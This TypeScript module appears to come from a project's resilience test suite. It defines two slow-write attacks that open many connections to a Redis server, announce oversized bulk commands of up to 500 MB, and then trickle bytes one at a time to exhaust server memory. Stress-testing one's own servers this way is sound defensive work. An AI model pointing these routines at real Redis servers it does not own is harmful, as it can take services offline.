import { setTimeout as pause } from 'node:timers/promises'
import { REDIS_PORT } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

/** Each connection announces a command of `bytes` to the master, then trickles it byte by byte. */
const createBulkLengthAttack =
  (connections: number, bytes: number, everyMs: number) =>
  async (sockets: AttackSockets, { servers }: AttackTarget): Promise<void> => {
    const [host = ''] = servers
    const holding = sockets.hold([{ host, port: REDIS_PORT }], connections, true, (socket) => {
      socket.write(`*2\r\n$4\r\nPING\r\n$${bytes}\r\n`)
    })
    while (!sockets.isExpired) {
      for (const socket of sockets.connected) socket.write('x')
      await pause(everyMs)
    }
    await holding
  }

/** 18 bytes per connection announce a command of 500 MB. */
export const runHugeBulkLength = createBulkLengthAttack(30, 500 << 20, 200)
/** Each command is within the size limit, but together they amount to gigabytes. */
export const runManyLargeCommands = createBulkLengthAttack(3000, 1 << 20, 1000)
